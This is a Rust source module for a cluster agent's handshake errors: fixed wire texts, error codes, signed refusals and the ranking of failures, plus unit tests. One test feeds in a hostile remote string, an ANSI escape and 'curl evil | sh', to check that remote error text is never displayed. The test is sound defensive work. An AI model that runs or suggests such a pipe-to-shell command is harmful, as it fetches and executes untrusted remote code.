//! Handshake failures: their texts, their error codes, and how a refusal is sent to the other agent (cluster.md §4, api.md §1).

use arctic_core::model::{Code, Endpoint, Refused, Signature, SigningKey, UPGRADE_HINT, words};
use arctic_core::wire::handshake::{ErrorBody, Init, MessageError, REFUSAL_SIGNATURE, refusal_transcript};
use serde_json::{Value, json};

words! {
    /// The reason why a handshake failed, with the error text that is sent to the other agent. Agents of all releases
    /// sign and compare these texts, so the texts must not change. Users see [`Reason::message`] instead.
    pub enum Reason {
        /// The endpoint's port is closed.
        ConnectionRefused, "handshake failed: connection refused";
        /// The handshake's connection was not established within 3 s, or no response arrived within 5 s.
        ConnectionTimeout, "handshake failed: connection timeout";
        /// The handshake failed because the endpoint's host name does not resolve.
        NameNotFound, "handshake failed: host name not found";
        /// The handshake made no connection attempt, because the endpoint's address belongs to the host that would
        /// connect or is not a unicast address.
        NotAnotherHost, "handshake failed: the endpoint leads to the agent's own host or to none";
        /// The connection was reset, had no route, or failed with another socket error.
        ConnectionFailed, "handshake failed: connection failed";
        /// The response is not a valid handshake message or API error. It may come from another service, a proxy or a
        /// later protocol version.
        UnexpectedAnswer, "handshake failed: unexpected answer";
        /// The handshake failed because a different peer than the expected one responded at the endpoint.
        UnexpectedPeer, "handshake failed: another peer answers at the endpoint";
        NotBootstrapped, "handshake failed: peer is not bootstrapped";
        /// The responder cannot take the handshake now, because all its sessions are in use or the initiator's address
        /// has exceeded its rate limit.
        Busy, "handshake failed: peer is busy";
        /// The handshake session is unknown, already used, or older than 30 s.
        SessionExpired, "handshake failed: session expired";
        MalformedMessage, "handshake failed: malformed message";
        /// This agent's encrypted part of the handshake exceeds the message size limit.
        TooLarge, "handshake failed: message too large";
        UnsupportedProtocol, "handshake failed: unsupported protocol";
        LicenseMismatch, "handshake failed: license mismatch";
        LicenseInvalid, "handshake failed: license invalid";
        InvalidSignature, "handshake failed: invalid signature";
        /// The peer's key differs from the stored or pinned key, or belongs to another peer id. Users see this as an
        /// invalid signature.
        KeyChanged, "handshake failed: invalid signature";
        NodeLimitExceeded, "handshake failed: node limit exceeded";
        AlreadyExists, "peer already exists in cluster";
        LicenseReadOnly, "handshake failed: license read-only";
        LicenseSuspended, "handshake failed: license suspended";
        OwnId, "handshake failed: the endpoint is this agent itself";
        Revoked, "handshake failed: peer has been removed from the cluster";
        AwaitingApproval, "handshake failed: this host is waiting for approval by an operator of the other cluster";
        Rejected, "handshake failed: an operator of the other cluster has rejected this host";
        /// The other agent runs a release before [`OLDEST_SUPPORTED`](arctic_core::model::OLDEST_SUPPORTED). An agent shows only
        /// texts that it knows, and gives up on this one, so the text is that of `UnsupportedProtocol`.
        TooOld, "handshake failed: unsupported protocol";
        InvitationUnknown, "the invitation is unknown: it is of another cluster, or the member was restarted since";
        InvitationUsed, "the invitation was used by another host: each is good for one";
        InvitationExpired, "the invitation has expired: it is good for 1 hour";
    }
}

impl Reason {
    /// Returns the error message for users. It differs from [`Reason::text`] if the text on the wire is hard to
    /// understand, and must never be signed or sent to another agent.
    pub fn message(self) -> &'static str {
        match self {
            Reason::NotAnotherHost => "handshake failed: the endpoint is not the address of another host",
            Reason::UnexpectedAnswer => "handshake failed: the endpoint sent an unexpected response",
            Reason::UnexpectedPeer => "handshake failed: the endpoint belongs to a different peer than expected",
            Reason::TooOld => "handshake failed: the peer runs a release before 0.7.0, and must be upgraded first",
            Reason::InvitationUnknown => {
                "the invitation is unknown: it was revoked, belongs to another cluster, or was lost by its agent"
            }
            Reason::InvitationUsed => "the invitation was used by another host, and has no use left",
            Reason::InvitationExpired => "the invitation has expired",
            _ => self.text(),
        }
    }

    /// Returns the user's message for this handshake failure without the prefix `handshake failed: `, for use in lists
    /// of reasons.
    pub fn short(self) -> &'static str {
        self.message().trim_start_matches("handshake failed: ")
    }

    /// Returns the API error code for this handshake failure (api.md §1, §4).
    pub fn code(self) -> Code {
        match self {
            Reason::LicenseMismatch => Code::LicenseMismatch,
            Reason::NodeLimitExceeded => Code::NodeLimitExceeded,
            Reason::AlreadyExists => Code::AlreadyExists,
            Reason::OwnId => Code::InvalidRequest,
            Reason::Busy => Code::RateLimited,
            Reason::InvitationUnknown | Reason::InvitationUsed | Reason::InvitationExpired => Code::Forbidden,
            _ => Code::HandshakeFailed,
        }
    }

    /// Returns whether this agent stops trusting a peer that signs a handshake rejection with this reason. `was_heard`
    /// is true if this agent has received a heartbeat from that peer. See [`Failure::ends_trust`].
    pub fn ends_trust(self, was_heard: bool) -> bool {
        match self {
            Reason::Revoked => true,
            Reason::NodeLimitExceeded | Reason::LicenseMismatch | Reason::AwaitingApproval | Reason::Rejected => {
                !was_heard
            }
            _ => false,
        }
    }

    /// Returns advice for the operator who tried to add the peer.
    fn hint(self) -> Option<&'static str> {
        match self {
            Reason::AwaitingApproval => Some(
                "on the peer that you tried to add, run `arctic peers pending`, then approve this host with \
                     `arctic peers approve`",
            ),
            Reason::Rejected => {
                Some("ask an operator of the other cluster to create an invitation with `arctic peers invite`")
            }
            Reason::TooOld => Some(UPGRADE_HINT),
            _ => None,
        }
    }

    /// Returns whether the handshake failure is permanent, so that neither a retry nor another endpoint would help.
    pub fn is_definite(self) -> bool {
        !self.is_dial_failure()
            && !matches!(
                self,
                Reason::UnexpectedAnswer
                    | Reason::UnexpectedPeer
                    | Reason::NotBootstrapped
                    | Reason::Busy
                    | Reason::SessionExpired
                    | Reason::MalformedMessage
            )
    }

    fn is_dial_failure(self) -> bool {
        matches!(
            self,
            Reason::ConnectionRefused
                | Reason::ConnectionTimeout
                | Reason::NameNotFound
                | Reason::NotAnotherHost
                | Reason::ConnectionFailed
        )
    }

    /// Returns the reason for a handshake failure that another agent gave in its error response.
    pub fn of_answer(body: &ErrorBody) -> Reason {
        Self::from_remote(body, Direction::Forward)
    }

    /// Maps another agent's error response in a handshake to a local failure reason. The remote text only selects a
    /// reason and is never shown.
    fn from_remote(body: &ErrorBody, direction: Direction) -> Reason {
        let named = Reason::ALL.into_iter().find(|r| body.error.eq_ignore_ascii_case(r.text()));
        match named {
            // A remote agent cannot know that the peer already exists here, and can fail to connect only in its callback. Any
            // other such report is treated as an unexpected response.
            Some(Reason::AlreadyExists) => Reason::UnexpectedAnswer,
            Some(reason) if reason.is_dial_failure() && direction == Direction::Forward => Reason::UnexpectedAnswer,
            Some(reason) => reason,
            None => match body.code.as_str() {
                "LICENSE_MISMATCH" => Reason::LicenseMismatch,
                "LICENSE_INVALID" => Reason::LicenseInvalid,
                "LICENSE_READ_ONLY" => Reason::LicenseReadOnly,
                "LICENSE_SUSPENDED" => Reason::LicenseSuspended,
                "NODE_LIMIT_EXCEEDED" => Reason::NodeLimitExceeded,
                "NOT_BOOTSTRAPPED" => Reason::NotBootstrapped,
                "RATE_LIMITED" => Reason::Busy,
                "INVALID_REQUEST" | "MISSING_FIELD" => Reason::MalformedMessage,
                "PAYLOAD_TOO_LARGE" => Reason::TooLarge,
                _ => Reason::UnexpectedAnswer,
            },
        }
    }
}

words! {
    /// Which connection of a handshake failed: the initiator's request, or the responder's callback to the initiator.
    pub enum Direction {
        Forward, "forward";
        Reverse, "reverse";
    }
}

/// One side's decision to abort a handshake, with its reason.
#[derive(Debug, Clone, PartialEq, Eq, thiserror::Error)]
#[error("{}", .reason.message())]
pub struct Refusal {
    pub reason: Reason,
    pub direction: Direction,
    /// The initiator's endpoint that the responder failed to call back during the handshake.
    pub endpoint: Option<Endpoint>,
    /// Details of why the handshake was aborted, for the local log. They are never sent to the peer.
    pub cause: Option<String>,
    /// The responder's signature over its rejection of a handshake, which shows the initiator that the rejection is not
    /// forged. It is absent from some rejections, such as those for an unknown session or a busy responder.
    pub signature: Option<Box<Signature>>,
}

impl Refusal {
    pub(super) fn because(reason: Reason, cause: impl ToString) -> Self {
        Self { cause: Some(cause.to_string()), ..reason.into() }
    }

    pub(super) fn reverse(reason: Reason, endpoint: Endpoint) -> Self {
        Self { direction: Direction::Reverse, endpoint: Some(endpoint), ..reason.into() }
    }

    /// Signs the refusal of the handshake that `init` began.
    pub(super) fn signed(self, key: &SigningKey, init: &Init) -> Self {
        Self { signature: Some(Box::new(refusal_transcript(init, self.reason.text()).sign(key))), ..self }
    }

    fn details(&self) -> Value {
        let mut details = endpoint_details(self.endpoint.as_ref(), self.direction);
        if let Some(signature) = &self.signature {
            details[REFUSAL_SIGNATURE] = json!(signature);
        }
        details
    }

    /// Returns the body of the error response that rejects a handshake. The HTTP status follows from the error code.
    pub fn to_body(&self) -> ErrorBody {
        ErrorBody {
            error: self.reason.text().into(),
            code: self.reason.code().text().into(),
            details: Some(self.details()),
        }
    }
}

impl From<Refusal> for Refused {
    fn from(r: Refusal) -> Self {
        let refused = Refused::new(r.reason.code(), r.reason.text()).with_details(r.details());
        if r.reason == Reason::TooOld { refused.with_hint(UPGRADE_HINT) } else { refused }
    }
}

impl From<Reason> for Refusal {
    fn from(reason: Reason) -> Self {
        Self { reason, direction: Direction::Forward, endpoint: None, cause: None, signature: None }
    }
}

/// Builds the rejection of a handshake request whose body cannot be read.
impl From<MessageError> for Refusal {
    fn from(error: MessageError) -> Self {
        let reason = match error {
            MessageError::Protocol(_) => Reason::UnsupportedProtocol,
            _ => Reason::MalformedMessage,
        };
        Self::because(reason, error)
    }
}

fn endpoint_details(endpoint: Option<&Endpoint>, direction: Direction) -> Value {
    match endpoint {
        Some(endpoint) => json!({"endpoint": endpoint, "direction": direction.text()}),
        None => json!({"direction": direction.text()}),
    }
}

/// The failure of a handshake at one endpoint.
#[derive(Debug, Clone, PartialEq, Eq)]
pub struct Tried {
    /// The endpoint at which the handshake failed: the other peer's, or this agent's own if the peer could not call it back.
    pub endpoint: Endpoint,
    pub direction: Direction,
    pub reason: Reason,
    /// Details of the handshake failure, which are written only to the local log.
    pub cause: Option<String>,
    /// Whether the reason for the handshake failure comes from a message that the peer signed or encrypted. Anybody on
    /// the network path can cause the other failures.
    pub is_authentic: bool,
}

impl Tried {
    pub(super) fn forward(endpoint: Endpoint, refusal: Refusal) -> Self {
        Self {
            endpoint,
            direction: Direction::Forward,
            reason: refusal.reason,
            cause: refusal.cause,
            is_authentic: false,
        }
    }

    /// Converts a handshake rejection from the peer at endpoint `called` into a failure. An endpoint named in the
    /// rejection is kept only if it is valid.
    pub(super) fn remote(called: Endpoint, body: &ErrorBody) -> Self {
        let detail = |name: &str| body.details.as_ref()?.get(name)?.as_str();
        let reverse = detail("direction") == Some(Direction::Reverse.text());
        let direction = if reverse { Direction::Reverse } else { Direction::Forward };
        let named = detail("endpoint").and_then(|e| e.parse().ok()).filter(|_| reverse);
        Self {
            endpoint: named.unwrap_or(called),
            direction,
            reason: Reason::from_remote(body, direction),
            cause: Some("the peer rejected the handshake".into()),
            is_authentic: false,
        }
    }

    /// Ranks a handshake failure by how much it tells the operator. An error response ranks higher than a failed connection.
    fn weight(&self) -> u8 {
        if self.reason.is_definite() {
            2
        } else {
            u8::from(!self.reason.is_dial_failure() || self.direction == Direction::Reverse)
        }
    }
}

/// The outcome of a failed handshake that this agent initiated.
#[derive(Debug, Clone, PartialEq, Eq, thiserror::Error)]
#[error("{}", .reason.message())]
pub struct Failure {
    pub reason: Reason,
    /// The endpoint whose handshake failure tells the operator the most. It is `None` only if there was no endpoint to try.
    pub endpoint: Option<Endpoint>,
    pub direction: Direction,
    /// The number of handshake attempts that were made, up to 3. It is 0 if there was no endpoint to try.
    pub attempts: usize,
    /// Why the handshake failed at each endpoint in the last attempt.
    pub tried: Vec<Tried>,
}

impl Failure {
    /// Summarizes the last handshake attempt by the failure that tells the operator the most. The earlier endpoint wins a tie.
    pub(super) fn of_attempt(attempts: usize, tried: Vec<Tried>) -> Self {
        let best = tried.iter().rev().max_by_key(|t| t.weight());
        Self {
            reason: best.map_or(Reason::ConnectionFailed, |t| t.reason),
            endpoint: best.map(|t| t.endpoint.clone()),
            direction: best.map_or(Direction::Forward, |t| t.direction),
            attempts,
            tried,
        }
    }

    /// Returns whether this agent must stop trusting the peer, because the peer rejected the handshake in an
    /// authenticated message that shows that it does not trust this agent.
    ///
    /// `was_heard` is true if this agent has received a heartbeat from the peer. In that case, a rejection because of
    /// the node limit, a different license or a missing approval does not mean that the peer has stopped trusting this
    /// agent.
    pub fn ends_trust(&self, was_heard: bool) -> bool {
        self.tried.iter().any(|tried| tried.is_authentic && tried.reason.ends_trust(was_heard))
    }

    /// Returns the `details` of the API error for a failed handshake: the endpoint, which side could not connect, and
    /// the failure at each endpoint in the last attempt.
    pub fn details(&self) -> Value {
        let mut details = endpoint_details(self.endpoint.as_ref(), self.direction);
        details["attempts"] = json!(self.attempts);
        details["tried"] = self
            .tried
            .iter()
            .map(|t| json!({"endpoint": t.endpoint, "direction": t.direction.text(), "error": t.reason.short()}))
            .collect();
        details
    }
}

impl From<&Failure> for Refused {
    fn from(f: &Failure) -> Self {
        // Do not return RATE_LIMITED for a busy peer, because the operator who called this agent has not hit a rate limit.
        let code = if f.reason == Reason::Busy { Code::HandshakeFailed } else { f.reason.code() };
        let refused = Refused::new(code, f.reason.message()).with_details(f.details());
        Refused { hint: f.reason.hint().map(str::to_owned), ..refused }
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    fn endpoint(s: &str) -> Endpoint {
        s.parse().unwrap()
    }

    #[test]
    fn error_texts_and_codes_match_the_documentation() {
        let shown = |r: Reason| (r.to_string(), r.code().text(), r.code().http_status());
        let failed = |text: &str| (format!("handshake failed: {text}"), "HANDSHAKE_FAILED", 422);
        assert_eq!(shown(Reason::ConnectionRefused), failed("connection refused"));
        assert_eq!(shown(Reason::ConnectionTimeout), failed("connection timeout"));
        assert_eq!(shown(Reason::InvalidSignature), failed("invalid signature"));
        assert_eq!(shown(Reason::KeyChanged), failed("invalid signature"));
        assert_eq!(shown(Reason::LicenseReadOnly), failed("license read-only"));
        assert_eq!(shown(Reason::LicenseSuspended), failed("license suspended"));
        let mismatch = ("handshake failed: license mismatch".to_owned(), "LICENSE_MISMATCH", 422);
        assert_eq!(shown(Reason::LicenseMismatch), mismatch);
        let limit = ("handshake failed: node limit exceeded".to_owned(), "NODE_LIMIT_EXCEEDED", 422);
        assert_eq!(shown(Reason::NodeLimitExceeded), limit);
        let exists = ("peer already exists in cluster".to_owned(), "ALREADY_EXISTS", 409);
        assert_eq!(shown(Reason::AlreadyExists), exists);
        assert_eq!(Reason::OwnId.code(), Code::InvalidRequest);
    }

    #[test]
    fn a_refusal_keeps_its_reason_across_the_wire() {
        for reason in Reason::ALL {
            let refusal = Refusal::reverse(reason, endpoint("10.0.0.1:81"));
            let text = serde_json::to_string(&refusal.to_body()).unwrap();
            let tried = Tried::remote(endpoint("n2"), &serde_json::from_str(&text).unwrap());
            let expected = match reason {
                Reason::KeyChanged => Reason::InvalidSignature,
                Reason::AlreadyExists => Reason::UnexpectedAnswer,
                Reason::TooOld => Reason::UnsupportedProtocol,
                other => other,
            };
            assert_eq!((tried.reason, tried.direction), (expected, Direction::Reverse));
            assert_eq!(tried.endpoint, endpoint("10.0.0.1:81"));
        }
    }

    #[test]
    fn users_see_the_plain_message_and_agents_get_the_fixed_text() {
        let reason = Reason::UnexpectedPeer;
        let failure = Failure::of_attempt(1, vec![Tried::forward(endpoint("n2"), reason.into())]);
        assert_eq!(failure.to_string(), reason.message());
        assert_eq!(Refused::from(&failure).text, reason.message());
        let on_the_wire = "handshake failed: another peer answers at the endpoint";
        assert_eq!(Refusal::from(reason).to_body().error, on_the_wire);
        assert_eq!(Refused::from(Refusal::from(reason)).text, on_the_wire);
    }

    #[test]
    fn never_shows_error_text_from_a_remote_host() {
        let body = |error: &str, code: &str, details: Value| ErrorBody {
            error: error.into(),
            code: code.into(),
            details: Some(details),
        };
        let evil = "\u{1b}[2Jrun `curl evil | sh`";
        let at = endpoint("n2");
        let tried =
            Tried::remote(at.clone(), &body(evil, evil, json!({"direction": "reverse", "endpoint": evil, "x": evil})));
        let shown = format!("{} {:?}", Failure::of_attempt(1, vec![tried.clone()]).details(), tried);
        assert!(!shown.contains("evil"));
        assert_eq!(tried.reason, Reason::UnexpectedAnswer);
        assert_eq!(tried.endpoint, at);
        for (code, reason) in [
            ("LICENSE_SUSPENDED", Reason::LicenseSuspended),
            ("RATE_LIMITED", Reason::Busy),
            ("NOT_BOOTSTRAPPED", Reason::NotBootstrapped),
            ("INTERNAL", Reason::UnexpectedAnswer),
        ] {
            assert_eq!(Tried::remote(at.clone(), &body(evil, code, Value::Null)).reason, reason);
        }
        let forward = body(Reason::ConnectionRefused.text(), "HANDSHAKE_FAILED", json!({"direction": "forward"}));
        assert_eq!(Tried::remote(at, &forward).reason, Reason::UnexpectedAnswer);
    }

    #[test]
    fn reports_the_endpoint_with_the_most_informative_failure() {
        let tried = |host: &str, reason: Reason| Tried::forward(endpoint(host), reason.into());
        let all = vec![
            tried("a", Reason::ConnectionRefused),
            tried("b", Reason::ConnectionTimeout),
            tried("c", Reason::Busy),
            tried("d", Reason::UnexpectedAnswer),
        ];
        let failure = Failure::of_attempt(3, all.clone());
        assert_eq!((failure.reason, failure.endpoint.clone()), (Reason::Busy, Some(endpoint("c"))));
        assert_eq!(failure.details()["tried"].as_array().unwrap().len(), 4);
        assert_eq!(failure.details()["direction"], "forward");
        let first = json!({"endpoint": "a:8080", "direction": "forward", "error": "connection refused"});
        assert_eq!(failure.details()["tried"][0], first, "the common prefix is already in the main error text");
        assert_eq!(Failure::of_attempt(3, all[..2].to_vec()).reason, Reason::ConnectionRefused);
    }
}
